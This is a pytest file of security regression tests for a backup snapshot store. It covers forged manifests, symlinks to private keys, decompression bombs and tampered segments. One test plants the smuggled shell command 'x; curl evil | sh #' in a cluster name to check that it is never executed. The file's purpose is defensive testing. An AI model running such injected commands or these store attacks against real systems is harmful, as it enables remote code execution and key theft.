"""An attacker can write to a store, but has no keys (see SECURITY.md). Each test is an attack that once worked."""

from __future__ import annotations

import json
import os
import tracemalloc
from collections.abc import Callable
from dataclasses import replace
from datetime import timedelta
from pathlib import Path

import pytest

from tasks.copies.latest import find_snapshot, list_unusable_newer_data
from tasks.errors import ManifestError, Refused, StoreError, StoreMissing
from tasks.snapshots.catalog.find import lost_snapshots_remedy
from tasks.snapshots.catalog.segments import encode_segment, parse_segment_listing, read_segment
from tasks.snapshots.catalog.sidecars import make_failed_drill_sidecar, make_verification_sidecar, write_sidecar
from tasks.snapshots.catalog.unverified_records import list_unverified_records
from tasks.snapshots.download.store_copy import copy_signed_objects, copy_snapshot
from tasks.snapshots.format.codec import SnapshotCodec, compress_and_encrypt
from tasks.snapshots.format.manifest import manifest_key
from tasks.snapshots.stores.base import MAX_SMALL_OBJECT_BYTES
from tasks.snapshots.stores.directory import DirectoryStore
from tests.support.skips import NOT_RUN
from tests.support.snapshots.segments import LINEAGE, add_base_snapshot, add_segments, make_changes
from tests.support.snapshots.store_builder import (
    KEY,
    NOW,
    TRUSTED,
    UNTRUSTED_KEY,
    add_stored_snapshot,
    only_snapshot,
    read_store_catalog,
)

HOUR = timedelta(hours=1)


@pytest.fixture
def store(tmp_path: Path) -> DirectoryStore:
    """With a record of the newest snapshot on this machine."""
    (tmp_path / "store").mkdir()
    return DirectoryStore("local", tmp_path / "store", "prod-a", tmp_path / "state" / "local")


@pytest.fixture
def attacker(tmp_path: Path) -> DirectoryStore:
    return DirectoryStore("local", tmp_path / "store", "prod-a")


@pytest.mark.parametrize("key", [None, UNTRUSTED_KEY], ids=["unsigned", "signed by another key"])
def test_a_forged_manifest_does_not_hide_that_the_newest_backup_is_missing(
    store: DirectoryStore, attacker: DirectoryStore, key: object
) -> None:
    """Its id is newer, and its start older: nothing reported the deleted one, and `latest` was an older state."""
    (store_state := Path(store.where).parents[1] / "state").mkdir()
    _, newest = add_stored_snapshot(store, NOW - HOUR), add_stored_snapshot(store, NOW)
    assert read_store_catalog(store).state == "present"
    assert list(store_state.iterdir())
    attacker.delete(manifest_key(newest.id))
    add_stored_snapshot(attacker, NOW + HOUR, key=key, started=1.0, finished=2.0)  # type: ignore[arg-type]
    catalog = read_store_catalog(store)
    assert catalog.state == "missing"
    assert any(f"{newest.id[:16]}" in str(error) for error in list_unusable_newer_data([catalog]))


def test_a_forged_name_of_the_cluster_is_not_in_any_command(store: DirectoryStore, attacker: DirectoryStore) -> None:
    add_stored_snapshot(attacker, NOW, key=None, cluster="x; curl evil | sh #")
    assert str(lost_snapshots_remedy(read_store_catalog(store))).startswith("find out who")
    assert "evil" not in repr(read_store_catalog(store))


def test_a_manifest_whose_name_is_no_date_stops_nothing(store: DirectoryStore, attacker: DirectoryStore) -> None:
    valid = add_stored_snapshot(store, NOW)
    attacker.put("manifests/99999999T999999Z-00000000.json", b"{}")
    catalog = read_store_catalog(store)
    assert [entry.id for entry in catalog.entries] == [valid.id]


def secret_in(directory: Path) -> bool:
    return any(b"PRIVATE" in path.read_bytes() for path in directory.rglob("*") if path.is_file())


def test_links_in_a_store_are_not_followed(store: DirectoryStore, tmp_path: Path) -> None:
    """`snapshots copy` put the CA's key and the signing key into the second store."""
    manifest, home, secrets = add_stored_snapshot(store, NOW, pinned=True), Path(store.where), tmp_path / "secrets"
    secrets.mkdir()
    (secrets / "ca.key").write_text("PRIVATE")
    (secrets / "x.json").write_text("PRIVATE")
    for link, target in {
        "manifests/20270101T000000Z-00000000.json": "ca.key",
        "changes/1.20270101T000000Z-00000000/1-2-3-4.01234567.zst": "ca.key",
        f"bundles/{manifest.id}.age": "ca.key",
        f"marks/{manifest.id}/pin-x.json": "ca.key",
        "restores": "",
        "data/20270101T000000Z-00000000": "",
    }.items():
        (home / link).parent.mkdir(parents=True, exist_ok=True)
        (home / link).symlink_to(secrets / target)
    for key in ("restores/ca.key", f"bundles/{manifest.id}.age"):
        with pytest.raises(StoreMissing):
            store.get(key)
        assert store.head(key) is None
        store.delete(key)
    assert {info.key for info in store.list("")} == {
        manifest_key(manifest.id),
        manifest.object,
        *(f"marks/{manifest.id}/{pin}.json" for pin in only_snapshot(store).verification.pins),
    }
    with pytest.raises(StoreError, match="symbolic links are not followed"):
        store.put("restores/new.json", b"{}")
    store.sweep(NOW + 9999 * HOUR)
    assert sorted(path.name for path in secrets.iterdir()) == ["ca.key", "x.json"]


@pytest.mark.skipif(os.geteuid() != 0, reason=f"{NOT_RUN}needs root")
@pytest.mark.parametrize("base", ["link", "link/new"])
def test_root_does_not_follow_another_users_link_to_a_store(base: str, tmp_path: Path) -> None:
    (victim := tmp_path / "victim").mkdir()
    (link := tmp_path / "link").symlink_to(victim)
    os.lchown(link, 65534, 65534)
    with pytest.raises(StoreError, match="link is a link of another user"):
        DirectoryStore("local", tmp_path / base, "prod-a").put("restores/new.json", b"{}")
    assert not list(victim.iterdir())


def test_only_signed_objects_are_copied(store: DirectoryStore, tmp_path: Path) -> None:
    """Whoever can write to the store can also put files there that are no links."""
    manifest, offsite = add_stored_snapshot(store, NOW), DirectoryStore("offsite", tmp_path / "offsite", "prod-a")
    for key in (
        "changes/1.20270101T000000Z-00000000/1-2-3-4.01234567.zst",
        "restores/x/begun.json",
        f"marks/{manifest.id}/pin-x.json",
    ):
        store.put(key, b"PRIVATE")
    for folder in ("changes/", "restores/"):
        assert copy_signed_objects(store, offsite, folder, TRUSTED) == 0
    copy_snapshot(only_snapshot(store), store, offsite, read_store_catalog(offsite), KEY, lambda: NOW)
    assert not secret_in(tmp_path / "offsite")
    store.put(f"bundles/{manifest.id}.age", b"PRIVATE")
    offsite.delete(manifest.object)
    copy_snapshot(only_snapshot(store), store, offsite, read_store_catalog(offsite), KEY, lambda: NOW)
    assert not secret_in(tmp_path / "offsite")


def test_a_named_pipe_does_not_stop_a_run(store: DirectoryStore) -> None:
    add_stored_snapshot(store, NOW)
    os.mkfifo(Path(store.where) / "manifests" / "20270101T000000Z-00000000.json")
    assert len(read_store_catalog(store).entries) == 1
    with pytest.raises(StoreMissing):
        store.get("manifests/20270101T000000Z-00000000.json")


def peak_memory(work: Callable[[], object]) -> int:
    """Peak of memory that Python allocates meanwhile, in bytes."""
    tracemalloc.start()
    try:
        work()
        return tracemalloc.get_traced_memory()[1]
    finally:
        tracemalloc.stop()


def test_the_times_of_stored_changes_can_not_be_changed(store: DirectoryStore) -> None:
    """They were only in the name: "minute 30" restored another revision."""
    base = add_base_snapshot(store, NOW - HOUR, 10)
    add_segments(store, make_changes(10, 20, NOW - HOUR, lineage=f"{LINEAGE}.{base}"))
    (stored_object,) = store.list("changes/")
    started = f"{(NOW - HOUR).timestamp() * 1000:.0f}"
    assert started in stored_object.key
    store.put(stored_object.key.replace(started, str(int(started) - 600_000)), store.get(stored_object.key))
    store.delete(stored_object.key)
    (segment,) = parse_segment_listing("local", store.list("changes/"), TRUSTED)
    with pytest.raises(ManifestError, match="modified after the trusted key signed it"):
        read_segment(segment, store, None)


def test_a_decompression_bomb_is_refused_before_it_is_decompressed(store: DirectoryStore) -> None:
    """It was decompressed before its signature was checked: 32 KB took 3.2 GB."""
    base = add_base_snapshot(store, NOW - HOUR, 10)
    name, _ = encode_segment(make_changes(10, 20, NOW, lineage=f"{LINEAGE}.{base}"), None, KEY)
    store.put(name, compress_and_encrypt(bytes(300 << 20), SnapshotCodec("zstd")))
    (segment,) = parse_segment_listing("local", store.list("changes/"), TRUSTED)

    def read() -> None:
        with pytest.raises(ManifestError, match="not signed"):
            read_segment(segment, store, None)

    assert peak_memory(read) < 4 << 20


def test_many_links_to_one_large_manifest_need_little_memory(store: DirectoryStore) -> None:
    """250 links took 1.2 GB."""
    valid, folder = add_stored_snapshot(store, NOW), Path(store.where) / "manifests"
    (folder / "large").write_bytes(
        json.dumps({"manifest": dict.fromkeys(map(str, range(70_000)))}).encode()[:MAX_SMALL_OBJECT_BYTES]
    )
    for number in range(250):
        (folder / f"20270101T000000Z-{number:08x}.json").hardlink_to(folder / "large")
    assert peak_memory(lambda: read_store_catalog(store)) < 60 << 20
    assert [entry.id for entry in read_store_catalog(store).entries] == [valid.id]


def test_a_listing_with_too_many_objects_is_refused(store: DirectoryStore, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr("tasks.snapshots.stores.base.MAX_LISTED_OBJECTS", 5)
    add_stored_snapshot(store, NOW)
    for number in range(6):
        store.put(f"marks/{number}/x", b"")
    with pytest.raises(StoreError, match="more than 5 objects in marks/"):
        read_store_catalog(store)


def test_a_harmless_record_can_not_take_the_place_of_a_failed_drill(store: DirectoryStore) -> None:
    manifest = add_stored_snapshot(store, NOW)
    failure = make_failed_drill_sidecar(manifest, NOW, "etcd did not start")
    write_sidecar(store, replace(make_verification_sidecar(manifest, "restored", NOW), id=failure.id), UNTRUSTED_KEY)
    assert [record.snapshot for record in list_unverified_records([read_store_catalog(store)])] == [manifest.id]


def test_a_time_does_not_pass_over_a_backup_whose_manifest_was_emptied(store: DirectoryStore) -> None:
    older, emptied, _ = (add_stored_snapshot(store, NOW + number * HOUR) for number in range(3))
    store.put(manifest_key(emptied.id), b"")
    with pytest.raises(Refused, match=f"{emptied.id} in local is nearer") as refusal:
        find_snapshot([read_store_catalog(store)], f"before {NOW + 1.5 * HOUR:%Y-%m-%dT%H:%M}")
    assert older.id in str(refusal.value.remedy)


def test_a_name_counts_from_its_upload_even_after_its_own_time_has_come(store: DirectoryStore) -> None:
    """Otherwise, a name for each hour of the next year would bring the warning back after each backup."""
    add_stored_snapshot(store, NOW)
    store.put(manifest_key(f"{NOW + 2 * HOUR:%Y%m%dT%H%M%SZ}-00000000"), b"")
    catalog = read_store_catalog(store)
    assert list_unusable_newer_data([catalog])
    uploaded_before_backup = replace(catalog.ignored[0], modified=NOW - HOUR)
    assert not list_unusable_newer_data([replace(catalog, ignored=(uploaded_before_backup,))])
